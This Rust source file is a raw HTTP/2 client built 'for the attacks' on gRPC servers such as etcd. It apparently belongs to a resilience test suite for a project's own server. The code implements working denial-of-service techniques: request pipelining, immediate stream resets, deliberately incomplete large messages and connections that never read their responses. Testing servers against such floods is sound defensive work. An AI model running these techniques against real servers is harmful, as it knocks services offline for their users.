//! A minimal HTTP/2 client for the attacks. It encodes frames directly, pipelines requests without
//! waiting, and either counts the responses or never reads them.

use std::net::SocketAddr;

use prost::Message;
use tokio::io::{AsyncReadExt, AsyncWriteExt};
use tokio::net::TcpStream;

const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";
const DATA: u8 = 0;
const HEADERS: u8 = 1;
const RESET: u8 = 3;
const SETTINGS: u8 = 4;
const PING: u8 = 6;
const WINDOW_UPDATE: u8 = 8;
const END_STREAM: u8 = 1;
const ACK: u8 = 1;
const END_HEADERS: u8 = 4;
/// The error code of a cancelled stream.
const CANCEL: u32 = 8;
const FRAME_HEADER_BYTES: usize = 9;
/// Indices of the methods in HPACK's static table.
const GET: u8 = 2;
const POST: u8 = 3;
const GRPC: [(&str, &str); 2] = [("content-type", "application/grpc"), ("te", "trailers")];
/// The largest frame that every server must accept.
const FRAME_BYTES_MAX: usize = 1 << 14;
/// The maximum flow-control window, so that flow control never holds back a response.
pub const WINDOW_MAX: u32 = (1 << 31) - 1;
const DEFAULT_WINDOW: u32 = (1 << 16) - 1;
/// `SETTINGS_INITIAL_WINDOW_SIZE`.
const INITIAL_WINDOW: u16 = 4;
/// The connection window is replenished after this many bytes.
const WINDOW_REFILL_BYTES: u32 = 1 << 30;
/// Declared length of an incomplete message. It is within the default request size limit.
const DECLARED_BYTES: u32 = 1_500_000;

/// Counts the responses that a connection reads.
pub trait ResponseCounter: Send + Sync {
    /// Adds completed responses to the count.
    fn record(&self, responses: u64);
}

/// One connection. Frames are buffered until [`RawConnection::send`].
pub struct RawConnection {
    socket: TcpStream,
    out: Vec<u8>,
    next_stream: u32,
    authority: String,
    counter: Box<dyn ResponseCounter>,
    /// DATA bytes received since the last window update.
    taken: u32,
    input: Vec<u8>,
    /// The remaining send window of the connection. `stream_send_window` is the initial send window of a
    /// stream.
    send_window: u32,
    stream_send_window: u32,
}

impl RawConnection {
    /// Connects with maximum receive windows. Responses are counted in `counter`.
    pub async fn connect(server: SocketAddr, counter: impl ResponseCounter + 'static) -> std::io::Result<Self> {
        let counter = Box::new(counter);
        let socket = TcpStream::connect(server).await?;
        socket.set_nodelay(true)?;
        let authority = server.to_string();
        let (out, input) = (PREFACE.to_vec(), Vec::new());
        let (send_window, stream_send_window) = (DEFAULT_WINDOW, DEFAULT_WINDOW);
        let mut wire =
            Self { socket, out, next_stream: 1, authority, counter, taken: 0, input, send_window, stream_send_window };
        wire.set_window(WINDOW_MAX);
        wire.frame(WINDOW_UPDATE, 0, 0, &(WINDOW_MAX - DEFAULT_WINDOW).to_be_bytes());
        wire.send().await?;
        Ok(wire)
    }

    fn frame(&mut self, kind: u8, flags: u8, stream: u32, payload: &[u8]) {
        self.out.extend_from_slice(&(payload.len() as u32).to_be_bytes()[1..]);
        self.out.extend_from_slice(&[kind, flags]);
        self.out.extend_from_slice(&stream.to_be_bytes());
        self.out.extend_from_slice(payload);
    }

    /// Sets the initial window size, which applies to every stream.
    pub fn set_window(&mut self, bytes: u32) {
        let mut payload = INITIAL_WINDOW.to_be_bytes().to_vec();
        payload.extend_from_slice(&bytes.to_be_bytes());
        self.frame(SETTINGS, 0, 0, &payload);
    }

    fn head(&mut self, method: u8, path: &str, more: &[(&str, &str)], flags: u8) -> u32 {
        let stream = self.next_stream;
        self.next_stream += 2;
        // Entry 6 of the static table is the scheme `http`.
        let mut block = vec![0x80 | method, 0x86];
        let authority = self.authority.clone();
        for (name, value) in [(":path", path), (":authority", &authority)].iter().chain(more) {
            block.push(0);
            for text in [name, value] {
                block.push(u8::try_from(text.len()).expect("attack headers are short"));
                block.extend_from_slice(text.as_bytes());
            }
        }
        self.frame(HEADERS, END_HEADERS | flags, stream, &block);
        stream
    }

    /// Queues an HTTP GET request.
    pub fn get(&mut self, path: &str) {
        self.head(GET, path, &[], END_STREAM);
    }

    /// Opens a gRPC stream without sending a message.
    pub fn open(&mut self, method: &str) -> u32 {
        let package = if method.starts_with("Peer/") { "kelson_peer" } else { "etcdserverpb" };
        let path = format!("/{package}.{method}");
        self.head(POST, &path, &GRPC, 0)
    }

    /// Calls a gRPC method with one message.
    pub fn call(&mut self, method: &str, message: &impl Message) {
        self.queue_request(method, message, END_STREAM);
    }

    /// Like [`RawConnection::call`], but leaves the stream open.
    pub fn begin(&mut self, method: &str, message: &impl Message) {
        self.queue_request(method, message, 0);
    }

    /// Like [`RawConnection::call`], but resets the stream at once.
    pub fn call_and_cancel(&mut self, method: &str, message: &impl Message) {
        let stream = self.next_stream;
        self.call(method, message);
        self.frame(RESET, 0, stream, &CANCEL.to_be_bytes());
    }

    fn queue_request(&mut self, method: &str, message: &impl Message, flags: u8) {
        let stream = self.open(method);
        self.frame(DATA, flags, stream, &framed(&message.encode_to_vec(), false));
    }

    /// Sets the `:authority` of later requests.
    pub fn set_authority(&mut self, authority: &str) {
        authority.clone_into(&mut self.authority);
    }

    /// Queues one gRPC message, by POST or GET, with an arbitrary path and extra headers.
    pub fn request(&mut self, is_post: bool, path: &str, more: &[(&str, &str)], message: &[u8], is_compressed: bool) {
        let stream = self.head(if is_post { POST } else { GET }, path, &[&GRPC, more].concat(), 0);
        self.frame(DATA, END_STREAM, stream, &framed(message, is_compressed));
    }

    /// Starts a gRPC call with an incomplete message, as large as the send window allows. Returns
    /// false if the window is too small.
    pub fn start_partial_call(&mut self, method: &str) -> bool {
        let bytes = self.send_window.min(self.stream_send_window).min(DECLARED_BYTES);
        if (bytes as usize) < FRAME_BYTES_MAX {
            return false;
        }
        let stream = self.open(method);
        let mut payload = vec![0; bytes as usize];
        payload[1..5].copy_from_slice(&DECLARED_BYTES.to_be_bytes());
        payload.chunks(FRAME_BYTES_MAX).for_each(|part| self.frame(DATA, 0, stream, part));
        self.send_window -= bytes;
        true
    }

    /// Flushes the queued frames.
    pub async fn send(&mut self) -> std::io::Result<()> {
        self.socket.write_all(&self.out).await?;
        self.out.clear();
        Ok(())
    }

    /// Reads once, using `chunk` as the buffer, and acknowledges SETTINGS and PING frames. Returns
    /// the number of streams that completed or were reset.
    pub async fn read_frames(&mut self, chunk: &mut [u8]) -> std::io::Result<u64> {
        let read = self.socket.read(chunk).await?;
        if read == 0 {
            return Err(std::io::ErrorKind::UnexpectedEof.into());
        }
        self.input.extend_from_slice(&chunk[..read]);
        let ended = self.take_frames();
        self.counter.record(ended);
        if !self.out.is_empty() {
            self.send().await?;
        }
        Ok(ended)
    }

    /// Reads until the given number of responses have completed.
    pub async fn read(&mut self, answers: u64) -> std::io::Result<()> {
        let (mut left, mut chunk) = (answers, vec![0; 256 << 10]);
        while left > 0 {
            left = left.saturating_sub(self.read_frames(&mut chunk).await?);
        }
        Ok(())
    }

    /// Holds the connection open without reading.
    pub async fn linger(self) -> std::io::Result<()> {
        std::future::pending::<()>().await;
        drop(self);
        Ok(())
    }

    /// Discards any available input, so that the server can keep writing.
    pub fn discard(&mut self) {
        let mut chunk = vec![0; 64 << 10];
        while matches!(self.socket.try_read(&mut chunk), Ok(read) if read > 0) {}
    }

    fn take_settings(&mut self, payload: &[u8]) {
        let window = payload.chunks_exact(6).rfind(|setting| setting[..2] == INITIAL_WINDOW.to_be_bytes());
        if let Some(window) = window {
            self.stream_send_window = number(&window[2..]);
        }
    }

    fn take_frames(&mut self) -> u64 {
        let input = std::mem::take(&mut self.input);
        let (mut rest, mut ended) = (&input[..], 0);
        while let Some((head, tail)) = rest.split_first_chunk::<FRAME_HEADER_BYTES>() {
            let len = u32::from_be_bytes([0, head[0], head[1], head[2]]) as usize;
            let Some((payload, tail)) = tail.split_at_checked(len) else { break };
            let (kind, flags) = (head[3], head[4]);
            match kind {
                SETTINGS if flags & ACK == 0 => {
                    self.take_settings(payload);
                    self.frame(SETTINGS, ACK, 0, &[]);
                }
                // Track only the connection window, because no existing stream sends more data.
                WINDOW_UPDATE if head[5..] == [0; 4] => {
                    self.send_window = self.send_window.saturating_add(number(payload));
                }
                PING if flags & ACK == 0 => self.frame(PING, ACK, 0, payload),
                DATA => self.taken += len as u32,
                _ => {}
            }
            ended += u64::from(kind == RESET || (matches!(kind, DATA | HEADERS) && flags & END_STREAM != 0));
            rest = tail;
        }
        self.input = rest.to_vec();
        if self.taken >= WINDOW_REFILL_BYTES {
            self.frame(WINDOW_UPDATE, 0, 0, &self.taken.to_be_bytes());
            self.taken = 0;
        }
        ended
    }
}

/// Prepends gRPC's compression flag and length prefix.
pub fn framed(message: &[u8], is_compressed: bool) -> Vec<u8> {
    [&[u8::from(is_compressed)][..], &(message.len() as u32).to_be_bytes(), message].concat()
}

/// Decodes a big-endian `u32`. Returns 0 if the length is not four bytes.
fn number(bytes: &[u8]) -> u32 {
    bytes.try_into().map_or(0, u32::from_be_bytes)
}
